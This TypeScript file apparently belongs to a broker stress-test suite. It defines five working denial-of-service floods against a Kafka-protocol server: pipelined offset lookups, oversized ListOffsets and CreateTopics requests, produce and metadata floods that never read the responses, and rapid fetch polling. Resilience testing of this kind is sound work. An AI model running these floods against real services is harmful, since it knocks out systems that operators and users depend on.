import { apis } from "@sordini/wire";
import type { Attack, Target } from "../attack.ts";
import { flood, repeated } from "./floods.ts";
import { encode, fetchRequest, kafkaProduceRequest, metadataRequest } from "./requests.ts";

// Attacks with small requests that cause a lot of work, or large responses.

const numbersBelow = (length: number) => Array.from({ length }, (_, index) => index);

function listOffsetsRequest({ topic, partitions }: Target, timestamp: number): Buffer {
  const lookups = partitions.map((partitionIndex) => ({ partitionIndex, timestamp }));
  const topics = [{ name: topic, partitions: lookups }];
  return encode(apis.listOffsets, 7, { replicaId: -1, topics });
}

const timestampLookups: Attack = {
  name: "timestamp-lookups",
  description: "4 connections pipeline 150 lookups of the largest timestamp at a time",
  values: { count: 24, bytes: 8 << 20 },
  run: (target) => {
    const bytes = repeated(listOffsetsRequest(target, -3), 150);
    return flood(target, { connections: 4, next: () => bytes });
  },
};

const largeRequests: Attack = {
  name: "large-requests",
  description: "ListOffsets and validate-only CreateTopics requests for 10,000 partitions",
  run: (target) => {
    const sizes = { numPartitions: 10_000, replicationFactor: 3 };
    const topics = [{ name: "large", ...sizes, assignments: [], configs: [] }];
    const bytes = Buffer.concat([
      listOffsetsRequest({ ...target, partitions: numbersBelow(10_000) }, -1),
      encode(apis.createTopics, 7, { topics, timeoutMs: 5_000, validateOnly: true }),
    ]);
    return flood(target, { connections: 10, next: () => bytes });
  },
};

const unreadProduce: Attack = {
  name: "unread-produce",
  description: "200 connections produce to 1,000 unknown partitions and never read the responses",
  run: (target) => {
    const unknown = { ...target, topic: "unknown", partitions: numbersBelow(1_000) };
    const bytes = kafkaProduceRequest(unknown, new Uint8Array(0));
    return flood(target, { connections: 200, reads: false, next: () => bytes });
  },
};

const unreadMetadata: Attack = {
  name: "unread-metadata",
  description: "90 connections request Metadata for 5,000 partitions and never read it",
  partitions: 5_000,
  replicationFactor: 1,
  run: (target) => {
    const bytes = repeated(metadataRequest(null), 100);
    return flood(target, { connections: 90, reads: false, next: () => bytes });
  },
};

const shortWaits: Attack = {
  name: "short-waits",
  description: "20 connections poll a topic of 2,000 partitions with a maximum wait of 1 ms",
  partitions: 2_000,
  replicationFactor: 1,
  run: (target) => {
    const bytes = fetchRequest(target, { maxWaitMs: 1, sessionEpoch: -1 });
    return flood(target, { connections: 20, next: () => bytes });
  },
};

export const expensiveAttacks: readonly Attack[] = [
  timestampLookups,
  largeRequests,
  unreadProduce,
  unreadMetadata,
  shortWaits,
];
